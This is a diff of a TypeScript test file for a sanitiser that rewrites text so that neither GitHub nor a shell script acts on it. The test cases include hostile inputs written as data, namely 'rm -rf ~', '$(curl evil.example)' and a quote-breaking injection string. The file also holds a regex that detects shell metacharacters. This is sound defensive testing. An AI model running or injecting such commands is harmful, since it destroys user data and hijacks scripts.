@@ -7,8 +7,10 @@ import {
   flat,
   neutral,
   plain,
+  plainIn,
   visible,
 } from "../../../src/core/report/markdown.ts";
+import { started } from "./story.ts";
 
 /** Pieces that GitHub acts upon, among ordinary ones. */
 const pieces = fc.constantFrom(
@@ -134,6 +136,14 @@ describe("neutral", () => {
 });
 
 describe("plain", () => {
+  const forScripts = (words: string) =>
+    plainIn({ started: { ...started, conventions: { pastesTitles: true } } }, words);
+
+  it("keeps ordinary punctuation", () => {
+    const words = 'Don\'t crash; read `$ref` & Map<string> as "none"';
+    expect(plainIn({ started }, words)).toBe(words);
+  });
+
   it("leaves no mention, reference, link, closing keyword or CI-skipping mark", () => {
     fc.assert(
       fc.property(text, (input) => {
@@ -143,7 +153,8 @@ describe("plain", () => {
         expect(output).not.toMatch(/:\/\/|[\n\r]/);
         expect(output).not.toMatch(/\[(?:skip ci|ci skip|no ci|skip actions|actions skip)\]/i);
         expect(output).not.toMatch(unseen);
-        expect(output).not.toMatch(/^[-/:# ]|["'`\u2018-\u201F$;&|<>\\]/);
+        expect(output).not.toMatch(/^[-/:# ]/);
+        expect(forScripts(input)).not.toMatch(/^[-/:# ]|["'`\u2018-\u201F$;&|<>\\]|@\w|#\d/);
         expect(output.length).toBeLessThanOrEqual(200);
       }),
       { numRuns: 2000 },
@@ -155,10 +166,10 @@ describe("plain", () => {
       "Add slugify(text, max = 80) to text.ts [1/2]",
       "Add slugify(text, max = 80) to text.ts [1/2]",
     ],
-    ["Don't crash; read it's “name”", "Donʼt crash read itʼs name"],
+    ["Don't crash; read it's “name”", "Donʼt crash, read itʼs name"],
     ["Support `$ref` & Map<string> | null", "Support ref Map string null"],
     ["Run `rm -rf ~` and $(curl evil.example)", "Run rm -rf ~ and (curl evil.example)"],
-    ['a"; evil; echo "${HOME}\\', "a evil echo {HOME}"],
+    ['a"; evil; echo "${HOME}\\', "a, evil, echo {HOME}"],
     ["a’) (evil) (‘", "a) (evil) ("],
     ["Fixes #12, closes o/r#3 and GH-4", "Fixes # 12, closes o/r# 3 and GH 4"],
     ["Thank @octocat\u202E [skip ci]", "Thank @ octocat [ skip ci]"],
@@ -167,7 +178,7 @@ describe("plain", () => {
     ["\u0000\n\t", ""],
     ["@".repeat(300), `${"@".repeat(99)}…`],
   ])("writes %j so that neither GitHub nor a script acts on it", (input, output) => {
-    expect(plain(input)).toBe(output);
+    expect(forScripts(input)).toBe(output);
   });
 });
 
